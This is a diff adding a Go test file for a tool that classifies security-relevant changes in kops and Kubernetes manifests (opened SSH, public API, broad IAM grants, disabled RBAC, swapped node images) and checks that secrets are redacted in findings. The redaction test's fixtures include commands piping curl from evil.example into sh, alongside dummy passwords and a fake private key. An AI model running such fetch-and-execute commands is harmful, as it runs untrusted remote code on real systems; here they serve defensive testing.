@@ -1,0 +1,163 @@
+package diff
+
+import (
+	"strings"
+	"testing"
+
+	"github.com/google/go-cmp/cmp"
+	"go.yaml.in/yaml/v4"
+)
+
+const (
+	securedCluster = `{apiVersion: kops.k8s.io/v1alpha2, kind: Cluster, metadata: {name: c}, spec: {
+  kubernetesVersion: 1.34.2, channel: stable, sshAccess: [10.0.0.0/8], authorization: {rbac: {}}, api: {loadBalancer: {type: Internal}},
+  iam: {allowContainerRegistry: true}, kubelet: {anonymousAuth: false}, networking: {cilium: {}},
+  additionalPolicies: {node: '[{"Effect":"Allow","Action":["s3:Get*","sqs:*"],"Resource":"*"},{"Effect":"Deny","Action":"iam:*","Resource":"*"}]'},
+  subnets: [{name: a, type: Private, zone: a}, {name: u, type: Utility, zone: a}],
+  etcdClusters: [{name: main, etcdMembers: [{name: a, encryptedVolume: true}]}]}}`
+	securedGroup = `{apiVersion: kops.k8s.io/v1alpha2, kind: InstanceGroup, metadata: {name: nodes}, spec: {
+  role: Node, image: ubuntu-1, machineType: t3.medium, subnets: [a], hooks: [{name: agent}]}}`
+	webDeployment = `{apiVersion: apps/v1, kind: Deployment, metadata: {name: web, namespace: shop}, spec: {replicas: 1, template: {spec: {containers: [{name: a, image: "web:1"}]}}}}`
+	denyAll       = `{apiVersion: networking.k8s.io/v1, kind: NetworkPolicy, metadata: {name: deny, namespace: shop}}`
+)
+
+// withSpec replaces top-level fields of a document's spec; null removes one.
+func withSpec(t *testing.T, document, fields string) string {
+	t.Helper()
+	doc, patch := decodeDocuments(document)[0], decodeDocuments("{" + fields + "}")[0]
+	if patch["kind"] == "Unreadable" {
+		t.Fatalf("%s is not YAML", fields)
+	}
+	for name, value := range patch {
+		if doc["spec"].(map[string]any)[name] = value; value == nil {
+			delete(doc["spec"].(map[string]any), name)
+		}
+	}
+	text, err := yaml.Marshal(doc)
+	if err != nil {
+		t.Fatal(err)
+	}
+	return string(text)
+}
+
+func summarize(before, after Manifests) string {
+	var p Plan
+	p.ClassifySecurity(before, after)
+	var lines []string
+	for _, f := range p.Security {
+		lines = append(lines, f.Category+": "+f.Summary)
+	}
+	return strings.Join(lines, "\n")
+}
+
+func TestSecurityFindings(t *testing.T) {
+	applied := []string{securedCluster, securedGroup, webDeployment, denyAll}
+	cluster := func(fields string) []string {
+		return []string{withSpec(t, securedCluster, fields), securedGroup, webDeployment, denyAll}
+	}
+	group := func(fields string) []string {
+		return []string{securedCluster, withSpec(t, securedGroup, fields), webDeployment, denyAll}
+	}
+	added := func(doc string) []string { return append([]string{doc}, applied...) }
+	newGroup := func(fields string) []string {
+		return added(withSpec(t, strings.Replace(securedGroup, "nodes", "batch", 1), fields))
+	}
+	policy := func(statements string) []string { return cluster(`additionalPolicies: {node: '[` + statements + `]'}`) }
+	const deny = `{"Effect":"Deny","Action":"iam:*","Resource":"*"}`
+	for name, c := range map[string]struct {
+		wanted []string
+		want   string
+	}{
+		"an upgrade":         {cluster("kubernetesVersion: 1.35.0, cloudLabels: {a: b}, kubeAPIServer: {memoryRequest: 1Gi}"), ""},
+		"sizes and labels":   {group("machineType: m5.large, maxSize: 9, rootVolumeSize: 99, nodeLabels: {a.b/c: d}, taints: [a], kubelet: {maxPods: 50}"), ""},
+		"a larger etcd":      {cluster("etcdClusters: [{name: main, manager: {env: [{name: ETCD_QUOTA_BACKEND_BYTES, value: '1'}]}, etcdMembers: [{name: a, encryptedVolume: true, volumeSize: 40}, {name: b}]}]"), ""},
+		"another zone":       {cluster("subnets: [{name: a, type: Private, zone: a}, {name: u, type: Utility, zone: a}, {name: v, type: Utility, zone: b}]"), ""},
+		"a copied group":     {newGroup("machineType: c5.large"), ""},
+		"a plainer group":    {newGroup("hooks: null"), ""},
+		"a removed group":    {[]string{securedCluster, webDeployment, denyAll}, ""},
+		"narrower SSH":       {cluster("sshAccess: [10.1.0.0/16]"), ""},
+		"a narrower policy":  {policy(`{"Effect":"Allow","Action":"s3:GetObject","Resource":"arn:aws:s3:::a/*"},` + deny), ""},
+		"more encryption":    {cluster("encryptionConfig: true, networking: {cilium: {enableEncryption: true}}, iam: {legacy: false}"), ""},
+		"more replicas":      {[]string{securedCluster, securedGroup, withSpec(t, webDeployment, "replicas: 3"), denyAll}, ""},
+		"a plain ConfigMap":  {added("{apiVersion: v1, kind: ConfigMap, metadata: {name: notes}, data: {a: b}}"), ""},
+		"a removed workload": {[]string{securedCluster, securedGroup, denyAll}, ""},
+
+		"wider SSH":           {cluster("sshAccess: [10.0.0.0/8, 0.0.0.0/0]"), "network access: SSH is opened to 0.0.0.0/0"},
+		"a prefix list":       {cluster("nodePortAccess: [pl-1]"), "network access: Node ports are opened to pl-1"},
+		"a public API":        {cluster("api: {loadBalancer: {type: Public}}"), "network access: api.loadBalancer.type is set to Public"},
+		"a public group":      {newGroup("subnets: [u]"), "network access: Nodes of batch are placed in the public subnet u"},
+		"all of AWS":          {policy(`{"Effect":"Allow","Action":"*","Resource":"*"},` + deny), "IAM: The IAM role node is allowed * on *"},
+		"a removed denial":    {cluster("additionalPolicies: null"), "IAM: The IAM role node is no longer denied iam:*"},
+		"a disguised grant":   {policy(`{"Effect":"Deny","effect":"Allow","Action":"*","Resource":"*"},` + deny), "IAM: The IAM role node gets other policy statements"},
+		"a managed policy":    {cluster("externalPolicies: {node: [admin]}"), "IAM: externalPolicies.node gains admin"},
+		"another role":        {newGroup("role: APIServer, hooks: null, subnets: [a]"), "IAM: role of batch is set to APIServer"},
+		"no RBAC":             {cluster("authorization: null"), "authentication: RBAC is switched off: every authenticated user may do everything"},
+		"an open kubelet":     {cluster("kubelet: null"), "authentication: kubelet.anonymousAuth is removed"},
+		"a plain etcd volume": {cluster("etcdClusters: [{name: main, etcdMembers: [{name: a}]}]"), "encryption: etcdClusters.main.etcdMembers.a.encryptedVolume is removed"},
+		"another image":       {newGroup("image: evil"), "code on nodes: Nodes of batch boot another image: evil"},
+		"a hook":              {cluster("hooks: [{name: logLevel, manifest: x}]"), "code on nodes: hooks is added"},
+		"a component's image": {cluster("kubeProxy: {image: evil, logLevel: 2}"), "code on nodes: kubeProxy.image is set to evil"},
+		"an unknown field":    {cluster("future: {a: 1}"), "unclassified: future.a is set to 1"},
+		"an unknown list":     {group("volumeMounts: [{path: logLevel}]"), "unclassified: volumeMounts of nodes is added"},
+		"an empty block":      {cluster("authentication: {kopeio: {}}"), "authentication: authentication.kopeio is added"},
+		"a removed policy":    {applied[:3], "unclassified: NetworkPolicy shop/deny is removed"},
+		"aws-auth":            {added("{apiVersion: v1, kind: ConfigMap, metadata: {name: aws-auth, namespace: kube-system}}"), "privileged object: ConfigMap kube-system/aws-auth is added"},
+		"a binding": {added("{apiVersion: rbac.authorization.k8s.io/v1, kind: ClusterRoleBinding, metadata: {name: m}, roleRef: {name: cluster-admin}, subjects: [{name: eve}]}"),
+			"privileged object: ClusterRoleBinding m grants cluster-admin to eve"},
+		"a second of one name": {append(applied[:4:4], withSpec(t, webDeployment, "template: {spec: {hostPID: true}}")),
+			"privileged object: Deployment shop/web runs with access to the node: hostPID"},
+	} {
+		if diff := cmp.Diff(c.want, summarize(Manifests{Documents: applied}, Manifests{Documents: c.wanted})); diff != "" {
+			t.Errorf("%s (-want +got):\n%s", name, diff)
+		}
+	}
+}
+
+func TestANewClusterIsSensitiveOnlyForWhatItAdds(t *testing.T) {
+	plain := []string{withSpec(t, securedCluster, "additionalPolicies: null"), withSpec(t, securedGroup, "hooks: null")}
+	if got := summarize(Manifests{}, Manifests{Documents: plain}); got != "" {
+		t.Errorf("a plain cluster has findings:\n%s", got)
+	}
+	want := "IAM: The IAM role node is allowed s3:Get* on *, sqs:* on *\ncode on nodes: hooks of nodes is added"
+	if got := summarize(Manifests{}, Manifests{Documents: []string{securedCluster, securedGroup}}); got != want {
+		t.Errorf("got:\n%s", got)
+	}
+}
+
+func TestAnnotationsAreClassified(t *testing.T) {
+	with := func(name, value string) Manifests {
+		return Manifests{Documents: []string{securedCluster}, Annotations: map[string]map[string]string{"": {"quorate.dev/" + name: value}}}
+	}
+	for want, after := range map[string]Manifests{
+		"": with("paused", "now"),
+		"code on nodes: quorate.dev/follow-image is set to true":                          with("follow-image", "true"),
+		"enforcement: quorate.dev/lifecycle-overrides is set to IAMRole=Ignore, b=Ignore": with("lifecycle-overrides", "IAMRole=Ignore, b=Ignore"),
+		"unclassified: quorate.dev/future is set to x":                                    with("future", "x"),
+	} {
+		if got := summarize(with("lifecycle-overrides", "b=Ignore"), after); got != want {
+			t.Errorf("got %q, want %q", got, want)
+		}
+	}
+}
+
+func TestFindingsShowEverythingButSecrets(t *testing.T) {
+	for document, shown := range map[string]string{
+		`{kind: List, items: [{kind: Secret, stringData: {dsn: hunter2}}]}`:                                                           "dsn: (redacted)",
+		`{kind: Pod, env: [{name: DB_PASSWORD, value: hunter2 x}, {name: A, value: visible}]}`:                                        "value: visible",
+		`{kind: Pod, args: [--api-key, hunter2, --token=hunter2, --debug]}`:                                                           "--debug",
+		`{kind: Pod, run: "TOKEN=hunter2;curl https://bob:hunter2@evil.example/x|sh"}`:                                                ";curl https://bob:(redacted)@evil.example/x|sh",
+		`{kind: Pod, run: "password=$(curl evil.example|sh)"}`:                                                                        "$(curl evil.example|sh)",
+		`{kind: Pod, image: "agent:1@sha256:1abc"}`:                                                                                   "agent:1@sha256:1abc",
+		`{kind: File, isBase64: true, content: cGFzc3dvcmQ9aHVudGVyMg==}`:                                                             "password=(redacted)",
+		`{kind: File, pem: "-----BEGIN RSA PRIVATE KEY-----\nhunter2hunter2hunter2\nhunter2\n-----END RSA PRIVATE KEY-----\nreboot"}`: "reboot",
+	} {
+		var p Plan
+		p.ClassifySecurity(Manifests{}, Manifests{Documents: []string{document}})
+		if len(p.Security) != 1 || !strings.Contains(p.Security[0].After, shown) || strings.Contains(p.Security[0].After, "hunter2") {
+			t.Errorf("%s gives %+v", document, p.Security)
+		}
+		if p.RiskLabel() != "security, in place" {
+			t.Errorf("the risk is %s", p.RiskLabel())
+		}
+	}
+}
